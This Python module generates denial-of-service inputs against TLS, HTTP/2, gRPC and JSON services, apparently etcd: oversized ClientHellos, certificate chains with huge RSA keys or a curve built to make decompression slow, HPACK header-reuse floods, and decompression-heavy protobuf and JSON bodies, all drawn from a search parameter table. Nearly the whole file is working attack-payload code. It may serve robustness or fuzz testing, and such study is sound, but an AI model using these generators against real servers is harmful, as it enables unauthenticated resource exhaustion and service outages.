"""Inputs that are cheap to send without credentials, but may be expensive to handle.

Each public function returns the Input of one connection. CHOICES lists the arguments from which
the search draws.
"""

import base64
import dataclasses
import functools
import socket
import subprocess

from containers import (
    DATA,
    END_HEADERS,
    END_STREAM,
    HEADERS,
    HOST,
    SETTINGS,
    frame,
    hpack_string,
    pieces,
)

RST_STREAM = 3
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, b"")
# This protocol error makes the server close the connection once it has handled all other input.
GOODBYE = frame(SETTINGS, 0, 1, b"")
FIRST_DYNAMIC_INDEX = 62  # RFC 7541, section 2.3.3


@dataclasses.dataclass
class Input:
    data: bytes
    is_client_hello: bool = False  # if not, a TLS handshake comes first where the port uses TLS
    chain: tuple = ()  # certificates in DER, which follow the client's own in that handshake
    reads_in_bursts: bool = False  # all connections read at the same moment, and then reconnect


# ---- TLS -------------------------------------------------------------------------------


@functools.cache
def hello(group, version="tls1_3"):
    """Replay a ClientHello that offers one key exchange."""
    ciphers = "DHE:ECDHE" if group.startswith("ffdhe") else "ECDHE"
    with socket.create_server((HOST, 0)) as server:
        server.settimeout(60)
        command = f"openssl s_client -connect {HOST}:{server.getsockname()[1]} -{version}"
        command += f" -groups {group} -cipher {ciphers}"
        pipe = subprocess.PIPE
        with subprocess.Popen(command.split(), stdin=pipe, stdout=pipe, stderr=pipe):
            with server.accept()[0] as client:
                return Input(client.recv(65536), is_client_hello=True)


def _vector(length_bytes, body):
    return len(body).to_bytes(length_bytes, "big") + body


def long_hello(n_groups, n_shares):
    """Offer many unknown groups, and many key shares for the last one (RFC 8446, section 4.2)."""
    x25519 = b"\0\x1d"
    extensions = {
        43: _vector(1, b"\3\4"),  # supported_versions
        13: _vector(2, b"\4\3\x08\4\x08\7"),  # signature_algorithms
        # supported_groups, of which OpenSSL 4.0 reads only the first 128
        10: _vector(2, x25519 + b"aa" * (n_groups - 2) + b"zz"),
        51: _vector(2, b"zz\0\1k" * n_shares + x25519 + _vector(2, b"\x09" + bytes(31))),
    }
    body = b"\3\3" + bytes(33) + _vector(2, b"\x13\1") + _vector(1, b"\0")
    body += _vector(2, b"".join(bytes([0, k]) + _vector(2, v) for k, v in extensions.items()))
    records = (b"\x16\3\1" + _vector(2, part) for part in pieces(b"\1" + _vector(3, body)))
    return Input(b"".join(records), is_client_hello=True)


def _der(tag, *parts):
    body = b"".join(parts)
    size = bytes([len(body)]) if len(body) < 128 else b"\x82" + len(body).to_bytes(2, "big")
    return bytes([tag]) + size + body


def _sequence(*parts):
    return _der(0x30, *parts)


def _integer(n):
    return _der(2, n.to_bytes(n.bit_length() // 8 + 1, "big"))


def _oid(digits):
    return _der(6, bytes.fromhex(digits))


def _custom_curve():
    """Return the parameters of a curve, and a compressed point (SEC 1, sections C.2 and 2.3.3).

    Decompression takes a square root modulo p, which is slowest if p - 1 ends in many zero bits.
    """
    p = next(n for k in range(1, 99999, 2) if pow(3, (n := k << 640 | 1) - 1, n) == 1)
    x = next(x for x in range(2, 99) if pow(x**3 + x + 1, p // 2, p) == 1)
    point = b"\2" + x.to_bytes((p.bit_length() + 7) // 8, "big")
    field = _sequence(_oid("2a8648ce3d0101"), _integer(p))
    coefficients = _sequence(_der(4, b"\1"), _der(4, b"\1"))
    return _sequence(_integer(1), field, coefficients, _der(4, point), _integer(p)), point


def _public_key(kind):
    if kind == "RSA-16384":
        algorithm = _oid("2a864886f70d010101") + _der(5)
        key = _sequence(_integer(2**16384 - 1), _integer(65537))
    elif kind == "Ed25519":
        algorithm, key = _oid("2b6570"), bytes(32)
    else:
        p224 = _oid("2b81040021"), b"\2" + (3).to_bytes(28, "big")
        curve, key = p224 if kind == "P-224" else _custom_curve()
        algorithm = _oid("2a8648ce3d0201") + curve
    return _sequence(_sequence(algorithm), _der(3, b"\0" + key))


def chain(length, key="Ed25519", name_parts=1, crl_points=0):
    """Present further certificates, which have the name of the client's issuer."""
    signature = _sequence(_oid("2b6570"))
    part = _sequence(_oid("550403"), _der(12, b"issuer"))
    subject, issuer = _sequence(_der(0x31, part)), _sequence(_der(0x31, part) * name_parts)
    dates = _sequence(_der(23, b"200101000000Z"), _der(23, b"490101000000Z"))
    points = _sequence(_sequence(_der(0xA0, _der(0xA1, part))) * crl_points)
    extensions = _der(0xA3, _sequence(_sequence(_oid("551d1f"), _der(4, points))))
    fields = _der(0xA0, _integer(2)), _integer(1), signature, issuer, dates, subject
    body = _sequence(*fields, _public_key(key), extensions if crl_points else b"")
    certificate = _sequence(body, signature, _der(3, bytes(65)))
    if key == "custom curve" or len(certificate) > 4000:
        length = min(length, 2)  # the attacker's OpenSSL parses them too
    return Input(PREFACE + GOODBYE, chain=(certificate,) * length)


# ---- HTTP/2 and JSON -------------------------------------------------------------------


def _requests(name, value, repeats, ending, path=b"/etcdserverpb.KV/Range", n=380):
    """Send a header once, and refer to it with one byte each in many requests."""
    fields = [(b":path", path), (b"content-type", b"application/grpc"), (name, value)]
    block = b"".join(b"\x40" + hpack_string(k) + hpack_string(v) for k, v in fields)
    out = [PREFACE]
    for stream in range(1, 2 * n, 2):
        out.append(frame(HEADERS, END_HEADERS, stream, b"\x83\x86" + block))
        if ending == "reset":
            out.append(frame(RST_STREAM, 0, stream, bytes(4)))
        elif ending == "message":
            out.append(frame(DATA, END_STREAM, stream, b"\0\0\0\0\3\x0a\1k"))
        block = bytes(0x80 | FIRST_DYNAMIC_INDEX + i for i in [2, 1] + [0] * repeats)
    return Input(b"".join(out) + GOODBYE)


def headers(name="a-bin", size=3800, repeats=16, ending="reset"):
    return _requests(name.encode(), b"A" * size, repeats, ending)


def tokens(signature_bytes, ending="message"):
    parts = b"{}", b'{"username":"root","revision":1}', b"\1" * signature_bytes
    token = b".".join(base64.urlsafe_b64encode(part).rstrip(b"=") for part in parts)
    return _requests(b"token", token, 1, ending)


def message(n_items, path="/etcdserverpb.KV/Txn"):
    """Send a message of empty items, whose decoded form is much larger than its encoding."""
    start = _requests(b"a", b"b", 1, "none", path.encode(), n=1).data[: -len(GOODBYE)]
    body = (2 * n_items).to_bytes(5, "big") + b"\x12\0" * n_items
    return Input(start + b"".join(frame(DATA, 0, 1, part) for part in pieces(body)) + GOODBYE)


def json_body(value, n):
    body = '{"compare":[' + ",".join([value] * n) + "]}"
    head = f"POST /v3/kv/txn HTTP/1.1\r\nConnection: close\r\nContent-Length: {len(body)}\r\n\r\n"
    return Input((head + body).encode())


def json_stream(n):
    """Send many watch requests, and let their rejections accumulate before reading them."""
    head = f"POST /v3/watch HTTP/1.1\r\nContent-Length: {2 * n}\r\n\r\n"
    return Input(head.encode() + b"{}" * n, reads_in_bursts=True)


CHOICES = {
    hello: {
        "group": ["X25519", "X448", "P-256", "P-384", "P-521", "ffdhe2048", "ffdhe8192"],
        "version": ["tls1_2", "tls1_3", "tls1_3"],
    },
    long_hello: {"n_groups": [256, 16000], "n_shares": [1, 6500]},
    chain: {
        "length": [1, 15, 40, 400],
        "key": ["Ed25519", "P-224", "RSA-16384", "custom curve"],
        "name_parts": [1, 1, 300],
        "crl_points": [0, 0, 250],
    },
    headers: {
        "name": ["a", "a-bin", "token", ":path", "content-type", "grpc-encoding", "grpc-timeout"],
        "size": [1, 3800, 3800],
        "repeats": [1, 16, 16, 1000],
        "ending": ["reset", "message", "none"],
    },
    tokens: {"signature_bytes": [32, 64, 132, 256], "ending": ["reset", "message", "none"]},
    message: {
        "n_items": [4000, 130000, 500000],
        "path": ["/etcdserverpb.KV/Txn", "/pawl.peer.v1.Peer/Forward"],
    },
    json_body: {"value": ["0", "{}", "1.5e300", '{"key":"aw=="}'], "n": [500, 2700, 49000]},
    json_stream: {"n": [100, 1500]},
}
